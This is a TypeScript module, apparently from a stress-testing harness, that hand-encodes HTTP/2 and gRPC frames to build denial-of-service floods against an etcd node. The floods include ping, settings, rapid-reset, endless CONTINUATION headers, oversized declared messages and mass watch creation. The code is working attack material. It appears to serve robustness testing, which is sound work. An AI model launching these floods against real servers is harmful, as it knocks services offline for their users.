// Attacks on a node's gRPC interface. They encode their HTTP/2 frames (RFC 9113) by hand, because no library
// would misbehave like this.

import { type EtcdTarget, listEtcdTargets, listLargeEtcdTargets } from './etcd-targets.ts'
import type { Attack, Round } from './overload.ts'

type HeaderFields = Readonly<Record<string, string>>

const frameTypes = {
  data: 0,
  headers: 1,
  priority: 2,
  reset: 3,
  settings: 4,
  ping: 6,
  windowUpdate: 8,
  continuation: 9,
}
const frameFlags = { endStream: 1, ack: 1, endHeaders: 4 }
const initialWindowSizeSetting = 4
const cancelErrorCode = 8
const frameBytesMax = 16_384
const largeWindowBytes = 2 ** 30

// The node allows 1,000 concurrent calls on a connection only after one of its calls has authenticated.
const authenticatedCallCount = 990
const anonymousCallCount = 100
const floodFrameCount = 20_000

const authenticatePath = '/etcdserverpb.Auth/Authenticate'
const putPath = '/etcdserverpb.KV/Put'
const watchPath = '/etcdserverpb.Watch/Watch'

const tokenHeader = { token: 'ann' }
const paddingHeader = { padding: 'x'.repeat(15_000) }
const noBytes = Buffer.alloc(0)

const concat = (...parts: Uint8Array[]): Buffer => Buffer.concat(parts)
const repeat = (count: number, encode: () => Buffer): Buffer =>
  Buffer.concat(Array.from({ length: count }, encode))

function encodeUint(value: number, byteLength = 4): Buffer {
  const bytes = Buffer.alloc(byteLength)
  bytes.writeUIntBE(value, 0, byteLength)
  return bytes
}

interface FrameFields {
  readonly flags?: number

  /** Default: 0, which stands for the whole connection. */
  readonly streamId?: number

  readonly payload?: Uint8Array
}

function encodeFrame(type: keyof typeof frameTypes, fields: FrameFields = {}): Buffer {
  const { flags = 0, streamId = 0, payload = noBytes } = fields
  return concat(
    encodeUint(payload.length, 3),
    Buffer.of(frameTypes[type], flags),
    encodeUint(streamId),
    payload,
  )
}

/** Encodes a header as an HPACK literal without indexing (RFC 7541, section 6.2.2). */
function encodeHeader(name: string, value: string): Buffer {
  return concat(Buffer.of(0), encodeString(name), encodeString(value))
}

/** Encodes an HPACK string of at most 16 kB. */
function encodeString(text: string): Buffer {
  // A length that overflows the 7-bit prefix continues in groups of 7 bits (RFC 7541, section 5.1).
  const excess = text.length - 0x7f
  const length = excess < 0 ? Buffer.of(text.length) : Buffer.of(0x7f, 0x80 | (excess & 0x7f), excess >> 7)
  return concat(length, Buffer.from(text))
}

/** Encodes an uncompressed gRPC message, which may claim to be longer than it is. */
function encodeMessage(bytes: Uint8Array, declaredLength = bytes.length): Buffer {
  return concat(Buffer.of(0), encodeUint(declaredLength), bytes)
}

/** Encodes successive calls to one method. `send`, `end` and `reset` apply to the call opened last. */
class CallEncoder {
  readonly #headerBlock: Buffer

  /** A client's streams have odd ids, so the first call advances this to 1. */
  #streamId = -1

  constructor(path: string, extraHeaders: HeaderFields = {}) {
    const headers = {
      ':method': 'POST',
      ':scheme': 'http',
      ':authority': 'localhost',
      ':path': path,
      'content-type': 'application/grpc',
      ...extraHeaders,
    }
    const fields = Object.entries(headers).map(([name, value]) => encodeHeader(name, value))
    this.#headerBlock = Buffer.concat(fields)
  }

  advanceStreamId(): void {
    this.#streamId += 2
  }

  open(): Buffer {
    this.advanceStreamId()
    return encodeFrame('headers', {
      flags: frameFlags.endHeaders,
      streamId: this.#streamId,
      payload: this.#headerBlock,
    })
  }

  send(payload: Uint8Array): Buffer {
    return encodeFrame('data', { streamId: this.#streamId, payload })
  }

  end(payload: Uint8Array): Buffer {
    return encodeFrame('data', { flags: frameFlags.endStream, streamId: this.#streamId, payload })
  }

  reset(): Buffer {
    return encodeFrame('reset', { streamId: this.#streamId, payload: encodeUint(cancelErrorCode) })
  }

  /** Opens a call and sends the target's request. */
  request({ bytes, takesStream }: EtcdTarget): Buffer {
    const message = encodeMessage(bytes)
    return concat(this.open(), takesStream ? this.send(message) : this.end(message))
  }
}

const settingsAck = encodeFrame('settings', { flags: frameFlags.ack })

/** Encodes the start of a connection on which the node may send `windowBytes` of each response. */
function encodePreface(windowBytes: number): Buffer {
  const windowSetting = concat(encodeUint(initialWindowSizeSetting, 2), encodeUint(windowBytes))
  return concat(
    Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'),
    encodeFrame('settings', { payload: windowSetting }),
    encodeFrame('windowUpdate', { payload: encodeUint(largeWindowBytes) }),
  )
}

interface AttackOptions {
  readonly connections: number
  readonly reads?: Attack['reads']
}

interface AuthenticatedOptions extends AttackOptions {
  readonly path: string
  readonly windowBytes?: number
  readonly headers?: HeaderFields
}

/** Creates an attack that sends `steps` right after the handshake. */
function anonymousAttack({ connections, reads = 'all' }: AttackOptions, steps: readonly Buffer[]): Attack {
  return {
    connections,
    reads,
    steps: [encodePreface(largeWindowBytes), settingsAck, ...steps],
    isHttp2: true,
  }
}

/** Creates an attack that first makes one call with a token, which raises the limit on concurrent calls. */
function authenticatedAttack(
  options: AuthenticatedOptions,
  encodeSteps: (calls: CallEncoder) => Buffer[],
): Attack {
  const { connections, path, reads = 'all', windowBytes = largeWindowBytes, headers } = options

  const firstCall = new CallEncoder('/etcdserverpb.Maintenance/Defragment', tokenHeader)
  const opening = concat(encodePreface(windowBytes), firstCall.open(), firstCall.end(encodeMessage(noBytes)))

  // Skip the stream that the first call used.
  const calls = new CallEncoder(path, { ...tokenHeader, ...headers })
  calls.advanceStreamId()

  const steps = [opening, concat(settingsAck, settingsAck), ...encodeSteps(calls)]
  return { connections, reads, steps, isHttp2: true }
}

/** Creates an attack that opens nearly as many concurrent calls as the node allows. */
function callFlood(options: AuthenticatedOptions, encodeCall: (calls: CallEncoder) => Buffer): Attack {
  return authenticatedAttack(options, (calls) => [repeat(authenticatedCallCount, () => encodeCall(calls))])
}

/** Creates an attack that sends `opening`, followed by many copies of `frame`. */
function frameFlood(opening: Buffer, frame: Buffer, reads: Attack['reads'] = 'all'): Attack {
  return anonymousAttack({ connections: 40, reads }, [opening, repeat(floodFrameCount, () => frame)])
}

function listMethodAttacks(target: EtcdTarget): Record<string, Attack> {
  const anonymousCalls = new CallEncoder(target.grpcPath)
  const anonymousRequests = repeat(anonymousCallCount, () => anonymousCalls.request(target))
  const options = { connections: 10, path: target.grpcPath }

  return {
    unauthenticated: anonymousAttack({ connections: 80 }, [anonymousRequests]),
    concurrent: callFlood(options, (calls) => calls.request(target)),
    unread: callFlood({ ...options, reads: 'nothing', windowBytes: 0 }, (calls) => calls.request(target)),
    reset: callFlood(options, (calls) => concat(calls.request(target), calls.reset())),
  }
}

function listFrameFloods(): Record<string, Attack> {
  const streamId = 1
  const openCall = new CallEncoder(authenticatePath).open()
  const ping = encodeFrame('ping', { payload: Buffer.alloc(8) })

  const put = new CallEncoder(putPath, tokenHeader)
  const startOfLargePut = concat(put.open(), put.send(encodeMessage(noBytes, 1_000_000)))

  return {
    pings: frameFlood(openCall, ping),
    'unread pings': frameFlood(openCall, ping, 'nothing'),
    settings: frameFlood(openCall, encodeFrame('settings')),
    priorities: frameFlood(openCall, encodeFrame('priority', { streamId, payload: Buffer.alloc(5) })),
    'window updates': frameFlood(openCall, encodeFrame('windowUpdate', { payload: encodeUint(1) })),
    'empty frames': frameFlood(openCall, encodeFrame('data', { streamId })),
    'endless headers': frameFlood(
      encodeFrame('headers', { streamId }),
      encodeFrame('continuation', { streamId }),
    ),
    'a request in frames of one byte': frameFlood(startOfLargePut, put.send(Buffer.of(0))),
  }
}

function listUnfinishedCallFloods(): Record<string, Attack> {
  const paddedCalls = new CallEncoder(authenticatePath, paddingHeader)
  const longHeaders = repeat(anonymousCallCount, () => paddedCalls.open())

  const put = { path: putPath, windowBytes: 0 }
  const openOnly = (calls: CallEncoder) => calls.open()
  const announce4Gb = (calls: CallEncoder) =>
    concat(calls.open(), calls.send(encodeMessage(noBytes, 2 ** 32 - 1)))

  return {
    'long headers without a token or a request': anonymousAttack({ connections: 200 }, [longHeaders]),
    'long headers without a request': callFlood(
      { ...put, connections: 20, headers: paddingHeader },
      openOnly,
    ),
    'calls without a request': callFlood({ ...put, connections: 100 }, openOnly),
    'requests of 4 GB': callFlood({ ...put, connections: 10 }, announce4Gb),
  }
}

function listWatchFloods(): Record<string, Attack> {
  // This request creates a watch on the keys from `a` to `b`.
  const createWatch = encodeMessage(Buffer.from('0a060a0161120162', 'hex'))
  const batch = repeat(1_000, () => createWatch)

  // On 20 connections, two batches already exceed a client's quota of watches.
  const options = { connections: 20, path: watchPath }
  const encodeSteps = (calls: CallEncoder) => [calls.open(), calls.send(batch), calls.send(batch)]

  return {
    'many watches on one stream': authenticatedAttack(options, encodeSteps),
    'many unread watches on one stream': authenticatedAttack(
      { ...options, reads: 'nothing', windowBytes: 0 },
      encodeSteps,
    ),
  }
}

/** Splits a call into steps of two frames each, which stay within the node's flow-control window. */
function encodeLargeCall(calls: CallEncoder, { bytes, takesStream }: EtcdTarget): Buffer[] {
  const message = encodeMessage(bytes)
  const frameAt = (offset: number) => calls.send(message.subarray(offset, offset + frameBytesMax))

  const steps = [calls.open()]
  for (let offset = 0; offset < message.length; offset += 2 * frameBytesMax) {
    steps.push(concat(frameAt(offset), frameAt(offset + frameBytesMax)))
  }
  if (!takesStream) steps.push(calls.end(noBytes))
  return steps
}

/** Yields the attacks on each gRPC method, followed by the attacks on HTTP/2 itself. */
export function* listHttp2Rounds(): Iterable<Round> {
  for (const target of listEtcdTargets()) {
    for (const [name, attack] of Object.entries(listMethodAttacks(target))) {
      yield { title: `gRPC ${target.title}`, name: `grpc_${name}`, attack }
    }
  }

  const floods = { ...listFrameFloods(), ...listUnfinishedCallFloods(), ...listWatchFloods() }
  for (const [title, attack] of Object.entries(floods)) {
    yield { title: `HTTP/2 ${title}`, name: 'flood', attack }
  }
}

/** Yields attacks in which each connection uploads four large requests. */
export function* listLargeHttp2Rounds(): Iterable<Round> {
  for (const target of listLargeEtcdTargets()) {
    const attack = authenticatedAttack({ connections: 40, path: target.grpcPath }, (calls) =>
      Array.from({ length: 4 }, () => encodeLargeCall(calls, target)).flat(),
    )
    yield { title: `gRPC ${target.title}`, name: 'large', attack }
  }
}
